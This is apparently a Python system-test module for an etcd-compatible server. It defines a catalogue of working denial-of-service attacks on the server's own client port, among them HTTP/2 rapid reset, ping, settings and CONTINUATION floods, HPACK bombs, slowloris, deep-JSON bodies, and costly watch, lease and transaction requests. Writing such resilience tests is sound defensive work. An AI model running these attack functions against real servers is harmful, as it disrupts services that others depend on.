"""Attacks on a server's client port, with their common names.

Each function is called repeatedly while a polite client is served. It gets the client ports of all servers, sends its
bytes once, or for less than a second, and returns the server's answer.
"""

import time
from collections.abc import Callable, Iterable, Sequence
from functools import partial
from itertools import islice, repeat
from typing import Any, NamedTuple

from google.protobuf.message import Message
from hpack import Encoder

from raftserver.etcd.http2 import frames as h2
from raftserver.etcd.http2.frames import Setting
from raftserver.etcd.http2.hpack import encode
from raftserver.etcd.proto import rpc_pb2 as rpc
from raftserver.etcd.proto.lock_pb2 import LockRequest
from tests.server.system.abuse.connections import (
    TIMEOUT_S,
    Connection,
    Http2Connection,
    PoliteClient,
    data_frames,
    grpc_call,
    grpc_fields,
    grpc_message,
    headers,
    json_request,
)

HOLD_S = 0.5
"""How long to keep waiting connections open."""

GET = rpc.RangeRequest(key=b"polite")
ALL = rpc.RangeRequest(key=b"\0", range_end=b"\0")


class Scenario(NamedTuple):
    """An attack and its setup: servers, keys in their store, unmeasured preparation.

    `prepare` gets the client port of each server, and the attack gets its result instead of the ports.
    """

    attack: Callable[..., str]
    servers: int = 1
    keys: int = 0
    prepare: Callable[..., Sequence[Any]] | None = None


ATTACKS: dict[str, Scenario] = {}


def attack(**needs: Any) -> Callable[[Callable[..., str]], Callable[..., str]]:
    """Add a function to the attacks; `needs` are fields of its Scenario."""

    def add(function: Callable[..., str]) -> Callable[..., str]:
        ATTACKS[function.__name__] = Scenario(function, **needs)
        return function

    return add


# HTTP/2


def blocked_streams(*ports: int) -> list[Http2Connection]:
    """Open 9,000 reads at each server with a closed flow-control window, and wait until their answers are blocked."""
    connections = [Http2Connection(port, {Setting.INITIAL_WINDOW_SIZE: 0}) for port in ports]
    for connection in connections:
        streams = range(1, 18_000, 2)
        connection.flood((grpc_call(stream, "KV/Range", GET) for stream in streams), seconds=TIMEOUT_S)
        heads = (kind for kind, *_ in connection.frames() if kind == h2.HEADERS)
        assert len([*islice(heads, len(streams))]) == len(streams)
    return connections


@attack(servers=3, prepare=blocked_streams)
def window_update_dribble(*connections: Http2Connection) -> str:
    """Widen the connection's window byte by byte while thousands of streams are blocked."""
    for connection in connections:
        connection.send(h2.window_update(0, 1) * 1000)
    return connections[0].status()


@attack()
def rapid_reset(port: int) -> str:
    """Open streams and reset them at once (CVE-2023-44487)."""
    connection = Http2Connection(port)
    cancel = h2.ErrorCode.CANCEL
    connection.flood(grpc_call(stream, "KV/Range", GET) + h2.reset(stream, cancel) for stream in range(1, 2**31, 2))
    return connection.status()


@attack()
def made_you_reset(port: int) -> str:
    """Open streams and let the server reset them, by a window update of 0 (CVE-2025-8671)."""
    connection = Http2Connection(port)
    connection.flood(grpc_call(stream, "KV/Range", GET) + h2.window_update(stream, 0) for stream in range(1, 2**31, 2))
    return connection.status()


@attack()
def settings_flood(port: int) -> str:
    """Send settings that the server must acknowledge (CVE-2019-9515)."""
    connection = Http2Connection(port)
    connection.flood(repeat(h2.settings({}) * 1000))
    return connection.status()


@attack()
def ping_flood(port: int) -> str:
    """Send pings that the server must answer (CVE-2019-9512)."""
    connection = Http2Connection(port)
    connection.flood(repeat(h2.frame(h2.PING, 0, 0, bytes(8)) * 1000))
    return connection.status()


@attack()
def unread_ping_flood(port: int) -> str:
    """Send pings, and never read the answers (CVE-2019-9512)."""
    connection = Http2Connection(port)
    connection.socket.settimeout(HOLD_S)
    try:
        while connection.send(h2.frame(h2.PING, 0, 0, bytes(8)) * 1000):
            pass
    except TimeoutError:
        pass
    return connection.status()


@attack()
def empty_frames_flood(port: int) -> str:
    """Send empty DATA frames (CVE-2019-9518)."""
    connection = Http2Connection(port)
    connection.send(headers(1, grpc_fields("KV/Range")))
    connection.flood(repeat(h2.frame(h2.DATA, 0, 1) * 1000))
    return connection.status()


@attack()
def continuation_flood(port: int) -> str:
    """Send endless CONTINUATION frames (CVE-2024-27316)."""
    connection = Http2Connection(port)
    connection.send(headers(1, grpc_fields("KV/Range"), flags=0))
    connection.flood(repeat(h2.frame(h2.CONTINUATION, 0, 1, b"\x00\x01a\x01b") * 1000))
    return connection.status()


@attack()
def hpack_bomb(port: int) -> str:
    """Send 16,000 references to a header of 4 KB (CVE-2016-6581)."""
    return repeat_header(port, Encoder().encode([(b"a", b"b" * 4000)], huffman=False), 16_000)


@attack()
def hpack_references(port: int) -> str:
    """Send headers with 6,000 references to a short one."""
    return repeat_header(port, Encoder().encode([(b"a", b"b")]), 6000)


def repeat_header(port: int, header: bytes, times: int) -> str:
    """Add a header to the dynamic table, and open streams that refer to it many times."""
    connection = Http2Connection(port)
    call = encode(grpc_fields("KV/Range"))
    complete = h2.END_HEADERS | h2.END_STREAM
    connection.send(h2.frame(h2.HEADERS, complete, 1, call + header))
    connection.flood(h2.frame(h2.HEADERS, complete, id, call + b"\xbe" * times) for id in range(3, 2**31, 2))
    return connection.status()


def incomplete_calls_of_2_mb(port: int) -> list[Http2Connection]:
    """Begin 400 calls that lack their last byte."""
    connection = Http2Connection(port)
    connection.flood((incomplete_call(stream) for stream in range(1, 800, 2)), seconds=20)
    return [connection]


@attack(prepare=incomplete_calls_of_2_mb)
def incomplete_calls(connection: Http2Connection) -> str:
    """Send 800 MB of incomplete requests."""
    time.sleep(HOLD_S)
    return connection.status()


def incomplete_call(stream: int) -> bytes:
    size = 2_000_000
    return headers(stream, grpc_fields("KV/Put")) + data_frames(
        stream, b"\0" + size.to_bytes(4, "big") + bytes(size - 1)
    )


# HTTP/1.1 and JSON


@attack()
def many_small_json_values(port: int) -> str:
    """Post a stream of 1.9 million empty JSON objects, 3.8 MB."""
    with Connection(port) as connection:
        connection.flood([json_request("watch", b"{}" * 1_900_000)], seconds=5)
        return connection.status()


@attack()
def long_json_lists(port: int) -> str:
    """Post the greatest accepted number of JSON values, of the slowest kind to parse."""
    with Connection(port) as connection:
        body = {"create_request": {"filters": [0] * 9_000}}
        connection.flood(repeat(json_request("lease/keepalive", body) + json_request("kv/txn", body)))
        return connection.status()


@attack()
def deep_json(port: int) -> str:
    """Post lists within lists."""
    with Connection(port) as connection:
        connection.flood(repeat(json_request("kv/range", b"[" * 100_000)))
        return connection.status()


@attack()
def one_byte_chunks(port: int) -> str:
    """Send bodies in chunks of one byte."""
    head = b"POST /v3/kv/range HTTP/1.1\r\nHost: localhost\r\nTransfer-Encoding: chunked\r\n\r\n"
    with Connection(port) as connection:
        connection.flood(repeat(head + b"1\r\n \r\n" * 100_000 + b"0\r\n\r\n"))
        return connection.status()


@attack()
def pipelined_requests(port: int) -> str:
    """Send requests without waiting for the answers."""
    with Connection(port) as connection:
        connection.flood(repeat(b"GET /version HTTP/1.1\r\nHost: localhost\r\n\r\n" * 100))
        return connection.status()


def connections_with(data: bytes, count: int, port: int) -> list[Connection]:
    """Open connections that have sent some bytes."""
    connections = [Connection(port) for _ in range(count)]
    for connection in connections:
        connection.send(data)
    return connections


@attack(prepare=partial(connections_with, b"POST /v3/kv/put HTTP/1.1\r\nHost: localhost\r\n", 800))
def slowloris(*connections: Connection) -> str:
    """Keep connections busy with requests that never end, a header at a time."""
    for connection in connections:
        connection.send(b"X-a: b\r\n")
    time.sleep(HOLD_S)
    return connections[0].status()


LONG_BODY = b"POST /v3/kv/put HTTP/1.1\r\nHost: localhost\r\nContent-Length: 4000001\r\n\r\n" + b" " * 4_000_000


@attack(prepare=partial(connections_with, LONG_BODY, 100))
def slow_bodies(*connections: Connection) -> str:
    """Send 400 MB of requests that lack their last byte."""
    time.sleep(HOLD_S)
    return connections[0].status()


def watches_after_4_mb(port: int) -> list[Connection]:
    """Begin 70 watches, one after the other."""
    connections = []
    for _ in range(70):
        connections += connections_with(json_request("watch", b'{"create_request": {}}' + b" " * 4_000_000), 1, port)
        connections[-1].receive()
    return connections


@attack(prepare=watches_after_4_mb)
def watches_with_long_bodies(*connections: Connection) -> str:
    """Open watches, which never end, with requests of 4 MB."""
    time.sleep(HOLD_S)
    return connections[0].status()


# Expensive requests


@attack(servers=3, keys=2000)
def expensive_transaction(*ports: int) -> str:
    """Put a key in a transaction that also counts all keys at an old revision, 3,600 times."""
    count = rpc.RequestOp(request_range=rpc.RangeRequest(key=b"0", range_end=b"9", revision=2, count_only=True))
    inner = rpc.RequestOp(request_txn=rpc.TxnRequest(success=[count] * 60))
    put = rpc.RequestOp(request_put=rpc.PutRequest(key=b"a"))
    return call(ports[-1], "KV/Txn", rpc.TxnRequest(success=[put, *[inner] * 60]))


@attack(servers=3, keys=2000)
def allowed_transaction(*ports: int) -> str:
    """Put a key in the most expensive transaction that is accepted."""
    count = rpc.RequestOp(request_range=rpc.RangeRequest(key=b"0", range_end=b"9", revision=2, count_only=True))
    put = rpc.RequestOp(request_put=rpc.PutRequest(key=b"a"))
    return call(ports[-1], "KV/Txn", rpc.TxnRequest(success=[put, *[count] * 9]))


def leased_keys(port: int) -> list[int]:
    """Put 10,000 keys with one lease."""
    call(port, "Lease/LeaseGrant", rpc.LeaseGrantRequest(ID=7, TTL=600))
    for start in range(0, 10_000, 100):
        puts = [rpc.PutRequest(key=b"%08d" % key, lease=7) for key in range(start, start + 100)]
        call(port, "KV/Txn", rpc.TxnRequest(success=[rpc.RequestOp(request_put=put) for put in puts]))
    return [port]


@attack(prepare=leased_keys)
def keys_of_a_lease(port: int) -> str:
    """Ask repeatedly for all keys of a lease."""
    return call(port, "Lease/LeaseTimeToLive", rpc.LeaseTimeToLiveRequest(ID=7, keys=True))


@attack(keys=10_000)
def sorted_ranges(port: int) -> str:
    """Ask for the first of 10,000 keys by value."""
    by_value = rpc.RangeRequest(key=b"0", range_end=b"9", limit=1, sort_order=2, sort_target=4)
    return call(port, "KV/Range", by_value)


@attack(keys=10_000)
def unread_ranges(port: int) -> str:
    """Ask for 10,000 keys a hundred times, and read nothing."""
    with Http2Connection(port) as connection:
        connection.send(b"".join(grpc_call(id, "KV/Range", ALL) for id in range(1, 200, 2)))
        time.sleep(HOLD_S)
        return connection.status()


@attack(keys=10_000, prepare=partial(connections_with, b"", 50))
def unread_json_ranges(*connections: Connection) -> str:
    """Ask repeatedly for 10,000 keys over 50 connections of HTTP/1.1, and read nothing."""
    for connection in connections:
        connection.send(json_request("kv/range", {"key": "AA==", "range_end": "AA=="}))
    time.sleep(HOLD_S)
    return "unread"


@attack(keys=10_000)
def hash_flood(port: int) -> str:
    """Ask for hashes of all keys, a hundred at a time."""
    with Http2Connection(port) as connection:
        connection.send(b"".join(grpc_call(id, "Maintenance/HashKV", rpc.HashKVRequest()) for id in range(1, 200, 2)))
        time.sleep(HOLD_S)
        return connection.status()


@attack(keys=10_000)
def unread_snapshots(port: int) -> str:
    """Ask for snapshots, a hundred at a time, and read nothing."""
    with Http2Connection(port) as connection:
        ids = range(1, 200, 2)
        connection.send(b"".join(grpc_call(id, "Maintenance/Snapshot", rpc.SnapshotRequest()) for id in ids))
        time.sleep(HOLD_S)
        return connection.status()


def messages_on_streams(port: int, method: str, messages: Iterable[Message], streams: int = 1) -> PoliteClient:
    """Send the same messages on several streams of a new connection."""
    connection = PoliteClient(port)
    ids = range(1, 2 * streams, 2)
    body = b"".join(map(grpc_message, messages))
    connection.flood([headers(id, grpc_fields(method)) for id in ids], seconds=TIMEOUT_S)
    connection.flood([data_frames(id, body) for id in ids], seconds=TIMEOUT_S)
    return connection


def watch_of(**fields: Any) -> rpc.WatchRequest:
    """Return the request for a watch."""
    return rpc.WatchRequest(create_request=rpc.WatchCreateRequest(**fields))


def watches_of_other_ranges(port: int) -> list[Any]:
    """Watch 4,500 different ranges."""
    connections = []
    for number in range(3):
        watches = [watch_of(key=b"z%d.%d" % (number, key), range_end=b"zz") for key in range(1500)]
        connections.append(messages_on_streams(port, "Watch/Watch", watches))
        connections[-1].read(HOLD_S)
    return [port, *connections]


@attack(prepare=watches_of_other_ranges)
def changes_for_many_ranges(port: int, *_: Connection) -> str:
    """Change 128 keys in a transaction while 4,500 ranges without them are watched."""
    puts = [rpc.RequestOp(request_put=rpc.PutRequest(key=b"%08d" % key)) for key in range(128)]
    return call(port, "KV/Txn", rpc.TxnRequest(success=puts))


@attack(keys=10_000)
def missed_changes_for_many_ranges(port: int) -> str:
    """Watch 2,000 different ranges from the first revision on."""
    watches = [watch_of(key=b"z%d" % key, range_end=b"zz", start_revision=1) for key in range(2000)]
    with messages_on_streams(port, "Watch/Watch", watches) as connection:
        return connection.read(2)


@attack()
def watches_of_one_key(port: int) -> str:
    """Watch the key of the polite client 10,000 times."""
    with messages_on_streams(port, "Watch/Watch", [watch_of(key=GET.key)] * 10_000) as connection:
        return connection.read(2)


@attack()
def watch_with_many_filters(port: int) -> str:
    """Create watches with 1.4 million filters each."""
    with messages_on_streams(port, "Watch/Watch", [watch_of(key=b"z", filters=[1] * 1_400_000)] * 3) as connection:
        return connection.read(HOLD_S)


@attack()
def renewals_of_an_unknown_lease(port: int) -> str:
    """Renew a lease that does not exist 50,000 times, on 25 streams."""
    renewals = [rpc.LeaseKeepAliveRequest(ID=5)] * 2000
    with messages_on_streams(port, "Lease/LeaseKeepAlive", renewals, streams=25) as connection:
        return connection.read(HOLD_S)


def many_leases(port: int) -> list[int]:
    """Grant 9,000 leases."""
    with PoliteClient(port) as client:
        for id in range(1, 9001):
            client.send(grpc_call(2 * id - 1, "Lease/LeaseGrant", rpc.LeaseGrantRequest(ID=id, TTL=9000)))
            if id % 1000 == 0:
                client.read(HOLD_S)
    return [port]


@attack(prepare=many_leases)
def lists_of_leases(port: int) -> str:
    """Ask for all of 9,000 leases, 300 at a time."""
    with PoliteClient(port) as client:
        ids = range(1, 600, 2)
        client.flood((grpc_call(id, "Lease/LeaseLeases", rpc.LeaseLeasesRequest()) for id in ids), seconds=HOLD_S)
        return client.read(HOLD_S)


@attack()
def waiters_for_one_lock(port: int) -> str:
    """Ask for one lock 2,000 times, and disconnect."""
    with PoliteClient(port) as client:
        client.flood(grpc_call(id, "/v3lockpb.Lock/Lock", LockRequest(name=b"z")) for id in range(1, 4000, 2))
        return client.read(2)


@attack()
def websocket_flood(port: int) -> str:
    """Send pings and empty fragments of a message on a WebSocket."""
    with Connection(port) as connection:
        connection.send(
            b"GET /v3/watch HTTP/1.1\r\nHost: localhost\r\nUpgrade: websocket\r\nConnection: Upgrade\r\n"
            b"Sec-WebSocket-Version: 13\r\nSec-WebSocket-Key: a\r\n\r\n\x01\x80mask"
        )
        connection.flood(repeat(b"\x89\x80mask\x00\x80mask" * 1000))
        return connection.status()


def call(port: int, method: str, message: Message) -> str:
    """Call a method; return the error of its answer, or "OK"."""
    with PoliteClient(port) as client:
        try:
            client.call(method, message)
        except ConnectionError as error:
            return str(error)
    return "OK"
